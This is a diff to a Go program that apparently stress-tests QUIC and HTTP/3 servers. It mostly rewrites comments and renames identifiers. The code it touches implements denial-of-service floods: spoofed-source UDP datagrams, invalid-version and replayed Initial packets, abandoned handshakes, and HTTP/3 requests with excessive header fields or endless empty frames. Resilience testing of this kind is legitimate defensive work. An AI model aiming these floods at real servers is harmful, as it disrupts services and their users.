@@ -14,7 +14,7 @@ import (
 	"github.com/quic-go/quic-go/http3"
 )
 
-// packets sends datagrams of a generator, from one socket after the other: no address is proven.
+// packets sends generated datagrams from rotating sockets without completing address validation.
 func packets(next func(i int) []byte) func(*attacker) (func(context.Context), error) {
 	return func(a *attacker) (func(context.Context), error) {
 		to, err := net.ResolveUDPAddr("udp", a.addr)
@@ -23,7 +23,7 @@ func packets(next func(i int) []byte) func(*attacker) (func(context.Context), er
 		}
 		var sockets []*net.UDPConn
 		for i := range 64 {
-			c, err := net.DialUDP("udp", &net.UDPAddr{IP: sender(int64(i))}, to)
+			c, err := net.DialUDP("udp", &net.UDPAddr{IP: sourceIP(int64(i))}, to)
 			if err != nil {
 				return nil, err
 			}
@@ -70,7 +70,7 @@ func quicGarbage(a *attacker) (func(context.Context), error) {
 	})(a)
 }
 
-// quicVersions asks for a version that there is none of.
+// quicVersions requests a QUIC version that does not exist.
 func quicVersions(a *attacker) (func(context.Context), error) {
 	b := make([]byte, 1200)
 	copy(b, "\xc0\x1a\x2a\x3a\x4a\x08")
@@ -81,7 +81,7 @@ func quicVersions(a *attacker) (func(context.Context), error) {
 	})(a)
 }
 
-// quicInitials sends the first packets of handshakes that it made before, and nothing of what follows.
+// quicInitials sends prerecorded Initial packets and never continues the handshakes.
 func quicInitials(a *attacker) (func(context.Context), error) {
 	sink, err := net.ListenUDP("udp", &net.UDPAddr{IP: net.IPv4(127, 0, 0, 1)})
 	if err != nil {
@@ -108,14 +108,14 @@ func quicInitials(a *attacker) (func(context.Context), error) {
 		if err != nil {
 			return nil, err
 		}
-		if b[0]&0xf0 == 0xc0 && n >= 1200 { // an Initial: not what ends the one before
+		if b[0]&0xf0 == 0xc0 && n >= 1200 { // keep Initial packets, but not the close of the previous connection
 			first = append(first, b[:n])
 		}
 	}
 	return packets(func(i int) []byte { return first[i%len(first)] })(a)
 }
 
-// quicUnfinished begins handshakes, proves its addresses where it is asked to, and goes no further.
+// quicUnfinished starts handshakes and abandons them after address validation.
 func quicUnfinished(a *attacker) (func(context.Context), error) {
 	to, err := net.ResolveUDPAddr("udp", a.addr)
 	return func(ctx context.Context) {
@@ -124,7 +124,7 @@ func quicUnfinished(a *attacker) (func(context.Context), error) {
 		conf.VerifyConnection = func(tls.ConnectionState) error { <-ctx.Done(); return ctx.Err() }
 		var wg sync.WaitGroup
 		for i := range int64(attackers) {
-			socket, err := net.ListenUDP("udp", &net.UDPAddr{IP: sender(i)})
+			socket, err := net.ListenUDP("udp", &net.UDPAddr{IP: sourceIP(i)})
 			if err != nil {
 				continue
 			}
@@ -133,7 +133,7 @@ func quicUnfinished(a *attacker) (func(context.Context), error) {
 				wg.Go(func() {
 					for ctx.Err() == nil {
 						a.count.Add(1)
-						_, _ = tr.Dial(ctx, to, conf, nil) // refused, or not done
+						_, _ = tr.Dial(ctx, to, conf, nil) // expected to fail
 					}
 				})
 			}
@@ -143,17 +143,17 @@ func quicUnfinished(a *attacker) (func(context.Context), error) {
 	}, err
 }
 
-// onQUIC repeats an attack on streams of connections that are open.
+// onQUIC repeats an attack on new streams of established connections.
 func onQUIC(stream func(*quic.Stream)) func(*attacker) (func(context.Context), error) {
 	return func(a *attacker) (func(context.Context), error) {
 		return func(ctx context.Context) {
 			for ctx.Err() == nil {
 				a.count.Add(1)
-				socket, err := net.ListenUDP("udp", &net.UDPAddr{IP: sender(a.count.Load())})
+				socket, err := net.ListenUDP("udp", &net.UDPAddr{IP: sourceIP(a.count.Load())})
 				if err != nil {
 					continue
 				}
-				to, _ := net.ResolveUDPAddr("udp", a.addr) // was resolved by others
+				to, _ := net.ResolveUDPAddr("udp", a.addr) // the address is known to be valid
 				c, err := quic.Dial(ctx, countedPackets{socket, a}, to, cheapTLS(http3.NextProtoH3), nil)
 				for err == nil {
 					var s *quic.Stream
@@ -188,7 +188,7 @@ func (c countedPackets) WriteTo(p []byte, to net.Addr) (int, error) {
 	return n, err
 }
 
-// h3Request is a HEADERS frame of a request: all fields are of QPACK's static table but the host, and more.
+// h3Request builds a HEADERS frame from QPACK static table entries, the host, and the encoded headers in more.
 func h3Request(method, more string) []byte {
 	fields := "\x00\x00" + method + "\xd7\xc1\x50\x09" + host + more // https, /, and :authority with its value
 	return append(binary.BigEndian.AppendUint16([]byte{1}, 0x4000|uint16(len(fields))), fields...)
@@ -197,12 +197,12 @@ func h3Request(method, more string) []byte {
 var (
 	h3Head       = h3Request("\xd1", "")                                // GET
 	h3Post       = h3Request("\xd4", "")                                // POST
-	h3ManyFields = h3Request("\xd1", strings.Repeat("\x21a\x01b", 120)) // each with both lengths
+	h3ManyFields = h3Request("\xd1", strings.Repeat("\x21a\x01b", 120)) // length-prefixed names and values
 	h3TooMany    = h3Request("\xd1", strings.Repeat("\x21a\x01b", 400))
 )
 
-// h3Ask asks, and leaves.
-func h3Ask(head []byte) func(*quic.Stream) {
+// h3Abandon sends a request and abandons it.
+func h3Abandon(head []byte) func(*quic.Stream) {
 	return func(s *quic.Stream) {
 		_, _ = s.Write(head)
 		_ = s.Close()
@@ -210,7 +210,7 @@ func h3Ask(head []byte) func(*quic.Stream) {
 	}
 }
 
-// h3Frames begins a request and goes on with frames of nothing.
+// h3Frames starts a request and then sends empty frames.
 func h3Frames(frame string) func(*quic.Stream) {
 	b := []byte(strings.Repeat(frame, sendSize/len(frame)))
 	return func(s *quic.Stream) {
